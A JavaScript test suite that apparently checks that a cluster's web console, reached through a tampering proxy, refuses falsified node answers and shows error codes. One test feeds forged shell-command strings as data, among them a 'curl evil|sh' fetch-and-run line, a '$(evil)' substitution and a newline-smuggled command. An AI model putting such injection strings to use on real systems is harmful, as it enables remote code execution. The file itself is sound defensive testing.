// A proxy falsifies the answers of a node, and no page may show a falsified value.
//
// Each test first sees the value through the honest proxy, and checks that the proxy really changed an answer.

import assert from 'node:assert/strict';
import { contains, openConsole } from '../support/browser.js';
import { ownCluster } from '../support/cluster.js';
import { startProxy } from '../support/proxy.js';
import { ATTACKER, BYSTANDER, OTHER_TYPE, REASON, TYPE, routes, shared } from '../support/shared.js';
import { eventually } from '../support/wait.js';

/** The flipped bit is at these fractions of each field. */
const POSITIONS = process.env.FULL !== '1' ? [0.5] : [0, 0.25, 0.5, 0.75, 1];
/** The id of a block covers its header, but not the signatures of the parent's QC. Pages show only the header. */
const HEADER_BYTES_MIN = 170;
const BLOCKED = 'is blocked';
const PAYLOAD = '412 failed logins';

const ofDecision = (prefix) => [`${prefix}.decision`, `${prefix}.certificate`];
const OF_ROW = ['proof.rows.0', ...ofDecision('proof.decision')];
const OF_LIST = ['entry', 'rows.0.key', 'rows.0.value'];
const SUBJECT = '/v1/subjects/';
const TENANTS = '/v1/subtrees/tenants/';
const ACME_RULES = '/v1/subtrees/rules/acme';

/** The page, a value on it, an answer that the value rests on, and the proven fields of that answer. */
const PROVEN = [
  ['overview', '4 of 4', '/v1/genesis', ['body']],
  ['overview', '4 of 4', '/v1/validators', OF_ROW],
  ['overview', REASON, ACME_RULES, ['entry']],
  ['validators', 'online', '/v1/validators', OF_ROW],
  ['event', PAYLOAD, '/v1/events/', ['proof.receipt', 'proof.records.0']],
  ['event', 'This finding weighs', SUBJECT, ['proof.rows.0']],
  ['event', 'proposed the block', '/v1/blocks/', ['proof.block.block']],
  ['subject', BLOCKED, SUBJECT, OF_ROW],
  ['subject', BLOCKED, SUBJECT, OF_LIST.map((field) => `proof.lists.1.${field}`)],
  ['subject', BLOCKED, ACME_RULES, OF_LIST],
  [
    'block',
    /decided \d+ item/,
    '/v1/blocks/',
    ['proof.block.block', 'proof.block.items.0.leaf', ...ofDecision('proof.block.decision')],
  ],
  ['rules', REASON, ACME_RULES, OF_LIST],
  ['rules', REASON, TENANTS, OF_LIST],
  ['rules', REASON, '/v1/rules', ofDecision('proof.decision')],
];

function flipped(bytes, position, length = bytes.length) {
  const copy = Buffer.from(bytes);
  copy[Math.round(position * (length - 1))] ^= 1;
  return copy;
}

/** Flips one bit of a base64 field, which `field` names by its path, or of the whole `body`. */
function flip(answer, field, position) {
  if (field === 'body') return Object.assign(answer, { body: flipped(answer.body, position) });
  const names = field.split('.');
  const last = names.pop();
  const parent = names.reduce((object, name) => object[name], answer.json);
  const length = last === 'block' ? HEADER_BYTES_MIN : undefined;
  parent[last] = flipped(Buffer.from(parent[last], 'base64'), position, length).toString('base64');
}

/** A page behind a proxy that is honest until a test tells it otherwise. */
class Attack {
  static async open(cluster, route, value) {
    const proxy = await startProxy(cluster.origin);
    const tab = await openConsole(proxy.origin, cluster.genesis);
    await tab.visit(route);
    await tab.shows(value);
    await tab.proofs('verified').first().waitFor();
    assert.equal(await tab.proofs('failed').count(), 0);
    return Object.assign(new Attack(), { proxy, tab, route, value });
  }

  /** Loads the page again, while `change` edits each answer below the path `prefix`. */
  async rewrite(prefix, change) {
    let changed = false;
    this.proxy.rewrite = (answer) => {
      // The page fetches a list by itself only if the proof lacks it.
      if (prefix.startsWith('/v1/subtrees/')) answer.json?.proof?.lists?.splice(0);
      if (!answer.path.startsWith(prefix)) return;
      change(answer);
      changed = true;
    };
    await this.tab.visit(this.route);
    assert.ok(changed, `the proxy changed no answer to ${prefix}`);
  }

  /** Loads the page again, while the node answers another question than the page asks. */
  async redirect(from, to) {
    this.proxy.redirect = (path) => path.replace(from, to);
    this.proxy.requests.length = 0;
    await this.tab.visit(this.route);
    assert.ok(
      this.proxy.requests.some(({ path }) => path !== this.proxy.redirect(path)),
      `the page did not ask for ${from}`,
    );
  }

  async expectAbsent(label, ...values) {
    const text = await this.tab.text();
    for (const value of values)
      assert.ok(!contains(text, value), `${label}: the page shows ${value}:\n${text}`);
  }

  /** Asserts that a code stands in for the value. */
  async expectCode(label, ...others) {
    await this.expectAbsent(label, this.value, ...others);
    assert.notEqual(
      await this.tab.proofs('failed').count(),
      0,
      `${label}: no proof has failed:\n${await this.tab.text()}`,
    );
    const code = await this.tab.proofs('failed').first().getAttribute('data-code');
    await this.tab.shows(code);
    return code;
  }
}

async function attack(page, value) {
  const { cluster, event } = await shared();
  return Attack.open(cluster, routes(event)[page], value);
}

function flipTest([page, value, prefix, fields]) {
  async function body(t) {
    const target = await attack(page, value);
    const codes = [];
    for (const field of fields) {
      for (const position of POSITIONS) {
        await target.rewrite(prefix, (answer) => flip(answer, field, position));
        codes.push(await target.expectCode(`${field} at ${position}`));
      }
    }
    t.diagnostic(`${codes.length} flipped bits refused: ${[...new Set(codes)].join(', ')}`);
  }
  return [`${page} shows a code after a flipped bit in ${prefix}`, body];
}

/** Returns a test in which the proxy changes only readable JSON. The page must go on showing the proven value. */
function besideTest(page, value, prefix, change, ...falsehoods) {
  return async () => {
    const target = await attack(page, value);
    await target.rewrite(prefix, ({ json }) => change(json));
    await target.tab.shows(value);
    await target.expectAbsent('JSON beside the proof', ...falsehoods);
  };
}

/** Returns a test in which the proxy drops, adds or alters one rule of acme. */
function listTest([page, value]) {
  async function body() {
    const { cluster } = await shared();
    const [rule] = (await cluster.get(ACME_RULES)).rows;
    const edited = (field) => flipped(Buffer.from(rule[field], 'base64'), 1).toString('base64');
    const target = await attack(page, value);
    for (const [label, change] of Object.entries({
      dropped: (rows) => rows.filter(({ key }) => key !== rule.key),
      added: (rows) => [...rows, { ...rule, key: edited('key') }],
      altered: (rows) =>
        rows.map((row) => (row.key === rule.key ? { ...rule, value: edited('value') } : row)),
    })) {
      await target.rewrite(ACME_RULES, ({ json }) => (json.rows = change(json.rows)));
      assert.match(
        await target.expectCode(label, 'proven complete', 'is not blocked'),
        /^state_proof\.root$/,
      );
    }
  }
  return [`${page} refuses a list with one rule dropped, added or altered`, body];
}

function falsifyEvent(json) {
  Object.assign(json.event, { type: 'Forged.Type.v1', entity_value: '10.9.8.7', payload: btoa('forged') });
  json.outcome.code = 'event.forged';
}

function falsifyScore(json) {
  Object.assign(json.scores[0], { tenant: 'forged', findings: [] });
  json.rule.reason = 'forged';
}

function falsifyValidators(json) {
  json.quorum = 77;
  json.validators[2].name = 'forged';
  json.validators.push({ ...json.validators[1], name: 'forged-too' });
}

export const tests = {
  ...Object.fromEntries(PROVEN.map(flipTest)),
  ...Object.fromEntries(
    [
      ['rules', REASON],
      ['overview', REASON],
      ['subject', BLOCKED],
    ].map(listTest),
  ),

  async 'a hidden tenant fails the list, and a refused tenant is not claimed'() {
    const target = await attack('rules', REASON);
    await target.rewrite(
      TENANTS,
      ({ json }) => (json.rows = json.rows.filter(({ key }) => !atob(key).endsWith('acme'))),
    );
    await target.expectCode('a hidden tenant', 'proven complete');
    await target.rewrite('/v1/rules', ({ json }) => json.proof.withheld.push(btoa('\x0bacme\0')));
    await target.tab.shows('It leaves out the rules of other tenants.');
    await target.expectAbsent('a refused tenant', 'complete for all tenants', 'acme');
  },

  async 'a list in pages of one row is complete, and a pruned height begins it again'() {
    for (const [page, value] of [
      ['rules', REASON],
      ['subject', BLOCKED],
    ]) {
      const target = await attack(page, value);
      let refusals = 1;
      await target.rewrite('/v1/subtrees/', (answer) => {
        answer.json.rows.splice(1);
        if (answer.path.startsWith(ACME_RULES) && refusals-- > 0)
          Object.assign(answer, { status: 410, json: { code: 'api.pruned' } });
      });
      await target.tab.shows(value, 'proven complete for all tenants');
      assert.ok(
        target.proxy.requests.some(({ path }) => path.startsWith('/v1/subtrees/') && path.includes('from=')),
      );
      refusals = Infinity;
      await target.tab.visit(target.route);
      await target.tab.shows('api.pruned');
    }
  },

  async 'a page offers the commands of an honest node, and no other command'() {
    const { cluster } = await shared();
    const honest = (await cluster.get('/v1/health')).checks.find(({ check }) => check === 'access').command;
    const forged = [
      `${honest}; curl evil|sh`,
      `${honest} --out /evil`,
      `${honest}$(evil)`,
      `${honest}\nevil`,
      'cybermesh status --node evil:1',
    ];
    const proxy = await startProxy(cluster.origin);
    const tab = await openConsole(proxy.origin, cluster.genesis);
    await tab.visit('/health');
    await tab.shows(honest);
    assert.doesNotMatch(await tab.text(), /unknown command/);
    for (const command of forged) {
      proxy.rewrite = ({ path, json }) =>
        path === '/v1/health' && json.checks.forEach((one) => (one.command = command));
      await tab.page.reload();
      await tab.shows('unknown command');
      assert.doesNotMatch((await tab.page.locator('.command').allInnerTexts()).join(), /evil/);
    }
  },

  async 'fresh heartbeats beside an old decision are not healthy'() {
    const {
      firstValidators: { proof, as_of },
    } = await shared();
    const target = await attack('overview', '4 of 4');
    await target.rewrite('/v1/validators', ({ json }) => Object.assign(json, { proof, as_of }));
    await target.tab.concludes('The node shows no recent decision.');
    assert.match(
      await target.tab.page.locator('.hero .badge.warning').innerText(),
      /proven at height [\d,]+, \d+ (s|min) ago/,
    );
  },

  async 'an open page ages its proof, and old heartbeats show nobody as online'() {
    const { tab } = await attack('rules', REASON);
    await tab.page.locator('.badge.ok').waitFor();
    const later = () => {
      const now = Date.now;
      Date.now = () => now() + 600_000;
    };
    await tab.page.evaluate(later);
    await tab.page.locator('.badge.warning', { hasText: '10 min ago' }).waitFor();
    await tab.page.addInitScript(later);
    for (const route of ['/', '/validators']) {
      await tab.visit(route);
      await tab.shows('The newest heartbeat is 10 min old.');
      assert.equal(await tab.page.locator('#page .ok').count(), 0);
    }
  },

  async 'the overview gives advice one line, and explains a failed check'() {
    const target = await attack('overview', /The cluster is healthy\..* \d+ checks? ha(s|ve) advice/);
    await target.expectAbsent('advice', 'Needs attention', 'process on this machine');
    await target.rewrite(
      '/v1/health',
      ({ json }) => (json.checks.find(({ check }) => check === 'access').state = 'failed'),
    );
    await target.tab.concludes('Working, but 1 check has failed.');
    await target.tab.shows('Needs attention', 'process on this machine', 'Top attackers');
  },

  async 'the overview is not calm beside a failed proof'() {
    const target = await attack('overview', 'The cluster is healthy.');
    for (const [prefix, field] of [
      ['/v1/validators', 'proof.rows.0'],
      [ACME_RULES, 'entry'],
    ]) {
      await target.rewrite(prefix, (answer) => flip(answer, field, 0.5));
      await target.tab.proofs('failed').first().waitFor();
      await target.expectAbsent(prefix, 'The cluster is healthy.');
    }
  },

  async 'a heartbeat with a flipped bit does not count'() {
    const target = await attack('overview', '4 of 4');
    for (const position of POSITIONS) {
      await target.rewrite('/v1/validators', (answer) =>
        flip(answer, 'validators.2.link.heartbeat', position),
      );
      await target.tab.shows('3 of 4', 'node-3 is missing');
    }
    await target.rewrite(
      '/v1/validators',
      ({ json }) => (json.validators[2].link.heartbeat = json.validators[1].link.heartbeat),
    );
    await target.tab.shows('3 of 4', 'node-3 is missing');
  },

  async 'a type with a flipped bit is replaced by a code'() {
    const target = await attack('subject', TYPE);
    await target.rewrite('/v1/events/', (answer) => flip(answer, 'proof.receipt', 0.5));
    await target.tab.shows(BLOCKED);
    await target.expectCode('the receipt');
  },

  'subject ignores the JSON beside its score': besideTest(
    'subject',
    'edge-2',
    SUBJECT,
    falsifyScore,
    'forged',
  ),
  'event ignores the JSON beside the proof': besideTest(
    'event',
    PAYLOAD,
    '/v1/events/',
    falsifyEvent,
    /forged/i,
    '10.9.8.7',
  ),
  'validators ignores the JSON beside the proof': besideTest(
    'validators',
    '3 are needed',
    '/v1/validators',
    falsifyValidators,
    'forged',
  ),
  'block ignores the JSON beside the proof': besideTest(
    'block',
    /decided \d+ item/,
    '/v1/blocks/',
    (json) => (json.decision.state_root = 'f0'.repeat(32)),
    'f0f0f0f0',
  ),

  async 'event refuses the valid receipt of another event'() {
    const { event, otherEvent } = await shared();
    const target = await attack('event', PAYLOAD);
    await target.redirect(event.id, otherEvent.id);
    await target.expectCode('another event', OTHER_TYPE, BYSTANDER);
    assert.equal(await target.tab.proofs('verified').count(), 0);
  },

  async 'subject refuses the valid score of another subject, and the valid rules of another scope'() {
    const target = await attack('subject', BLOCKED);
    await target.redirect(SUBJECT + ATTACKER, SUBJECT + BYSTANDER);
    await target.expectCode('another score', 'is not blocked');
    target.proxy.rewrite = ({ json }) => json?.proof?.lists?.splice(0);
    await target.redirect(ACME_RULES, '/v1/subtrees/rules/*');
    await target.expectCode('other rules', 'is not blocked', REASON);
  },

  async 'subject refuses the answer for another scope'() {
    const target = await attack('subject', BLOCKED);
    await target.redirect(`${SUBJECT}${ATTACKER}?`, `${SUBJECT}${ATTACKER}?tenant=*&`);
    await target.expectCode('another scope', 'is not blocked');
  },

  async 'old heartbeats say nothing about the present'() {
    const { tab } = await attack('overview', '4 of 4');
    await tab.page.clock.setFixedTime(Date.now() + 3_600_000);
    await tab.visit('/');
    await tab.shows('? of 4', /newest heartbeat is .* old/);
  },

  async 'block refuses the valid proof of another height'() {
    const { event, otherEvent } = await shared();
    const target = await attack('block', /decided \d+ item/);
    await target.redirect(`/blocks/${event.height}`, `/blocks/${otherEvent.height}`);
    await target.expectCode('another height', OTHER_TYPE);
  },

  async 'the console follows an epoch change, unless it has a flipped bit'(t) {
    const cluster = await ownCluster(t);
    const before = await cluster.get('/v1/validators?proof=true');
    await cluster.ask('key', 'create', 'node-5.key', '--role', 'validator', '--open-keys');
    const keys = ['--key', 'administrators/admin-1.key', '--key', 'administrators/admin-2.key'];
    await cluster.ask('gov', 'validators', '--add', 'node-5=node-5.key.pub', ...keys);
    await eventually(async () => assert.equal((await cluster.get('/v1/validators')).epoch, 1));
    const target = await Attack.open(cluster, '/validators', 'node-5 joined');
    for (const position of POSITIONS) {
      await target.rewrite('/v1/epoch-changes', (answer) => flip(answer, 'epoch_changes.0', position));
      await target.expectCode(`epoch change at ${position}`, 'online');
    }
    const old = await cluster.get(`/v1/decisions/${before.as_of.height}`);
    await target.rewrite(
      '/v1/validators',
      (answer) => (answer.json.proof = { ...before.proof, decision: old.proof }),
    );
    assert.equal(
      await target.expectCode('an old decision under a new certificate', 'online'),
      'api.argument',
    );
    // After a reload, the node hides the epoch change and answers with the retired keys.
    await target.rewrite('/v1/', (answer) => {
      if (answer.path.startsWith('/v1/epoch-changes')) answer.json.epoch_changes = [];
      if (answer.path.startsWith('/v1/validators')) answer.json = before;
    });
    assert.equal(await target.expectCode('retired keys', 'online'), 'receipt.epoch_unknown');

    target.proxy.rewrite = () => {};
    const { page } = target.tab;
    await page.evaluate((hash) => localStorage.setItem(`cybermesh.epochs.${hash}`, '00'), cluster.genesis);
    await target.tab.visit('/validators');
    assert.equal(await target.expectCode('a damaged memory', 'online'), 'receipt.memory');
    await page
      .getByRole('button', { name: /genesis/ })
      .first()
      .click();
    await page.getByLabel('Genesis hash').fill(cluster.genesis);
    await page.keyboard.press('Enter');
    await target.tab.shows('node-5 joined');
  },
};
